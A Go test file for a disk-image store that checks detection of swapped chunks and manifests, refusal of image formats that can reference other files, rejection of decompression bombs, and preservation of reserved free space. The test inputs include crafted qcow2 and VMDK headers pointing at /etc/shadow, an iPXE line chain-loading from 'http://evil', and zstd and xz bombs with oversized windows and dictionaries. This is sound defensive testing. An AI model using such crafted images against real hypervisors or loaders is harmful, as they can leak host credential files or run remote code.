package images

import (
	"bytes"
	"context"
	"errors"
	"io"
	"math/rand/v2"
	"net/http"
	"os"
	"runtime"
	"runtime/debug"
	"strings"
	"testing"

	"github.com/lpmos/lpmos/agent/wire"
	"github.com/lpmos/lpmos/appliance/testkit"
	"github.com/lpmos/lpmos/images/internal/codec"
)

// Chunks and manifests must match their names, however files were swapped.
func TestSwappedAndReplayed(t *testing.T) {
	dir := t.TempDir()
	first := openStore(t, dir)
	m, digest := mustImport(t, first, diskImage(5*wire.ChunkBytes, 1))
	older, olderDigest := mustImport(t, first, diskImage(5*wire.ChunkBytes, 2))
	swap := func(a, b string) {
		t.Helper()
		for _, move := range [][2]string{{a, a + ".x"}, {b, a}, {a + ".x", b}} {
			if err := os.Rename(move[0], move[1]); err != nil {
				t.Fatal(err)
			}
		}
	}
	swap(first.chunkPath(m.Chunks[2]), first.chunkPath(m.Chunks[3]))
	s := openStore(t, dir)
	n := &siteNode{store: s, replica: alone(s)}
	for _, c := range []string{m.Chunks[2], m.Chunks[3]} {
		if w := n.machine("/chunk/" + c); w.Code == http.StatusOK {
			t.Errorf("a swapped chunk was served")
		}
		if err := s.VerifyChunk(c); !errors.Is(err, ErrCorrupt) && !errors.Is(err, ErrNotFound) {
			t.Errorf("a swapped chunk: %v", err)
		}
	}
	if w := n.machine("/chunk/" + m.Chunks[4]); w.Code != http.StatusOK {
		t.Errorf("one that is in its place: %d", w.Code)
	}
	// An older manifest under the newer one's name, and one whose chunks were reordered.
	swap(s.manifestPath(digest), s.manifestPath(olderDigest))
	s = openStore(t, dir)
	n = &siteNode{store: s, replica: alone(s)}
	for _, d := range []string{digest, olderDigest} {
		if _, err := s.Manifest(d); !errors.Is(err, ErrNotFound) {
			t.Errorf("a manifest under another's name: %v", err)
		}
		if w := n.machine("/manifest/" + d); w.Code == http.StatusOK {
			t.Errorf("it was served")
		}
	}
	if older.Digest() == m.Digest() {
		t.Error("two images have one digest")
	}
	reordered := m
	reordered.Chunks = append([]string(nil), m.Chunks...)
	reordered.Chunks[2], reordered.Chunks[3] = m.Chunks[3], m.Chunks[2]
	if reordered.Digest() == m.Digest() {
		t.Error("the order of the chunks is not part of the digest")
	}
}

// An image that another program would read as a container of references to other
// files is refused by its first bytes, whatever it is called and however it is packed,
// even when it begins a good disk.
func TestFormatConfusion(t *testing.T) {
	testkit.Slow(t)
	at := func(offset int, magic string) []byte {
		raw := diskImage(128<<10, 1) // with a partition table
		copy(raw[offset:], magic)
		return raw
	}
	qcow2 := at(0, "QFI\xfb\x00\x00\x00\x03\x00\x00\x00\x00\x00\x00\x00\x68\x00\x00\x00\x0b")
	copy(qcow2[0x68:], "/etc/shadow")
	for name, raw := range map[string][]byte{
		"qcow2 with a backing file": qcow2,
		"qcow2 with external data":  at(0, "QFI\xfb\x00\x00\x00\x03"),
		"VMDK":                      at(0, "KDMV"),
		"VMDK of ESX":               at(0, "COWD"),
		"VMDK extents":              at(0, "# Disk DescriptorFile\nversion=1\nRW 63 FLAT \"/etc/shadow\" 0\n"),
		"VMDK extents, indented":    at(0, "#Disk DescriptorFile\nversion=1\n"),
		"VHDX":                      at(0, "vhdxfile"),
		"VHD":                       at(0, "conectix"),
		"VDI":                       at(0x40, "\x7f\x10\xda\xbe"),
		"QED":                       at(0, "QED\x00"),
		"Parallels":                 at(0, "WithoutFreeSpace"),
		"Parallels extended":        at(0, "WithouFreSpacExt"),
		"LUKS":                      at(0, "LUKS\xba\xbe\x00\x02"),
		"an iPXE script":            at(0, "#!ipxe\nchain http://evil"),
		"a shell script":            at(0, "#!/bin/sh\n"),
	} {
		for _, kind := range []codec.Kind{codec.None, codec.Gzip, codec.Xz, codec.Zstd} {
			dir := t.TempDir()
			_, _, err := openStore(t, dir).Import(t.Context(), bytes.NewReader(pack(t, kind, raw)), ImportOptions{})
			var refused *RefusedError
			if !errors.As(err, &refused) || len(files(t, dir)) != 0 {
				t.Errorf("%s as %s: %v, left %v", name, kind, err, files(t, dir))
			}
		}
	}
}

// peak runs f and returns the peak heap growth seen by the collector.
func peak(f func()) uint64 {
	defer debug.SetGCPercent(debug.SetGCPercent(10))
	runtime.GC()
	var before, after runtime.MemStats
	runtime.ReadMemStats(&before)
	f()
	runtime.ReadMemStats(&after)
	return after.Sys - min(after.Sys, before.Sys)
}

// counted counts what is taken out of a reader.
type counted struct {
	r io.Reader
	n int64
}

func (c *counted) Read(p []byte) (int, error) {
	n, err := c.r.Read(p)
	c.n += int64(n)
	return n, err
}

// bomb is a disk image followed by 16 MiB of zeros, compressed and repeated forever.
func bomb(t *testing.T, kind codec.Kind) io.Reader {
	t.Helper()
	return &repeated{b: pack(t, kind, append(diskImage(wire.ChunkBytes, 1), make([]byte, 16<<20)...))}
}

// Input that unpacks past the limit, or demands more memory than it could need, is rejected.
func TestBombs(t *testing.T) {
	testkit.Slow(t)
	refusedWith := func(name string, file io.Reader, mostRead int64, want ...string) {
		t.Helper()
		dir := t.TempDir()
		s, err := OpenStore(dir, StoreOptions{MaxBytes: 4 << 20, Reserve: 1})
		if err != nil {
			t.Fatal(err)
		}
		c := &counted{r: file}
		grown := peak(func() { _, _, err = s.Import(t.Context(), c, ImportOptions{}) })
		var refused *RefusedError
		if !errors.As(err, &refused) {
			t.Errorf("%s: %v", name, err)
		}
		said := false
		for _, w := range want {
			said = said || err != nil && strings.Contains(err.Error(), w)
		}
		if !said {
			t.Errorf("%s: %v, want one of %q", name, err, want)
		}
		if c.n > mostRead {
			t.Errorf("%s: %d bytes were read of it", name, c.n)
		}
		if grown > 256<<20 {
			t.Errorf("%s: the process grew by %d MiB", name, grown>>20)
		}
		if left := files(t, dir); len(left) != 0 {
			t.Errorf("%s: left behind: %v", name, left)
		}
	}
	for _, kind := range []codec.Kind{codec.Gzip, codec.Zstd, codec.Xz} {
		refusedWith("endless zeros in "+string(kind), bomb(t, kind), 4<<20, "limit of 4 MiB")
	}
	// Frames that state a window of 2 GiB, or, in one segment, of their whole length.
	disk := diskImage(1<<20, 1)
	zst := func(header []byte) io.Reader {
		frame := append([]byte{0x28, 0xb5, 0x2f, 0xfd}, header...)
		for at := 0; at < len(disk); at += 64 << 10 { // raw blocks
			block := disk[at : at+64<<10]
			h := uint32(len(block)) << 3
			frame = append(append(frame, byte(h), byte(h>>8), byte(h>>16)), block...)
		}
		return bytes.NewReader(frame)
	}
	refusedWith("a zstd window of 2 GiB", zst([]byte{0, 21 << 3}), 2<<20, "recompress it")
	refusedWith("a zstd segment of 1 TiB", zst([]byte{0xe0, 0, 0, 0, 0, 0, 1, 0, 0}), 2<<20, "the uncompressed size is")
	// A dictionary of 4 GiB.
	small := pack(t, codec.Xz, disk)
	refusedWith("an xz dictionary of 4 GiB", bytes.NewReader(withLargestDictionary(small)), 2<<20, "dictionary")
	// Endless empty data after a good image.
	refusedWith("an endless tail", io.MultiReader(bytes.NewReader(pack(t, codec.Zstd, disk)), endless{}), 32<<20, "limit of 4 MiB", "corrupt")
	refusedWith("an endless xz padding", io.MultiReader(bytes.NewReader(small), endless{}), 32<<20, "limit of 4 MiB", "corrupt")
	refusedWith("endless empty gzip members", io.MultiReader(bytes.NewReader(pack(t, codec.Gzip, disk)), &repeated{b: pack(t, codec.Gzip, nil)}), 32<<20, "limit of 4 MiB")
}

// repeated is the same bytes again and again.
type repeated struct {
	b  []byte
	at int
}

func (r *repeated) Read(p []byte) (int, error) {
	n := copy(p, r.b[r.at:])
	r.at = (r.at + n) % len(r.b)
	return n, nil
}

// noisy is an image that cannot be packed and does not end.
type noisy struct {
	head []byte
	rng  *rand.ChaCha8
}

func (n *noisy) Read(p []byte) (int, error) {
	if len(n.head) > 0 {
		k := copy(p, n.head)
		n.head = n.head[k:]
		return k, nil
	}
	return n.rng.Read(p)
}

// Space for the log always stays free, and what did not fit leaves nothing behind.
func TestTheLogKeepsItsRoom(t *testing.T) {
	const disk, reserve = 116 << 20, 100 << 20
	dir := t.TempDir()
	used := func() (n uint64) {
		for _, f := range files(t, dir) {
			if st, err := os.Stat(dir + "/" + f); err == nil {
				n += uint64(st.Size())
			}
		}
		return n
	}
	least := uint64(disk)
	s, err := OpenStore(dir, StoreOptions{Reserve: reserve, MaxBytes: 1 << 40, FreeSpace: func(string) (uint64, error) {
		free := uint64(disk) - min(disk, used())
		least = min(least, free)
		return free, nil
	}})
	if err != nil {
		t.Fatal(err)
	}
	_, kept := mustImport(t, s, diskImage(3*wire.ChunkBytes, 1))
	head := diskImage(wire.ChunkBytes, 1)
	_, _, err = s.Import(context.Background(), &noisy{head: head, rng: rand.NewChaCha8([32]byte{42})}, ImportOptions{})
	var full *SpaceError
	if !errors.As(err, &full) {
		t.Fatalf("an image without end: %v", err)
	}
	if least < reserve-16*wire.ChunkBytes {
		t.Errorf("%d MiB were left at one time, of %d kept free", least>>20, reserve>>20)
	}
	if n := used(); n > 1<<20 {
		t.Errorf("%d MiB stayed behind of an image that did not fit", n>>20)
	}
	if err := s.Verify(kept); err != nil {
		t.Errorf("an image that was here before: %v", err)
	}
}
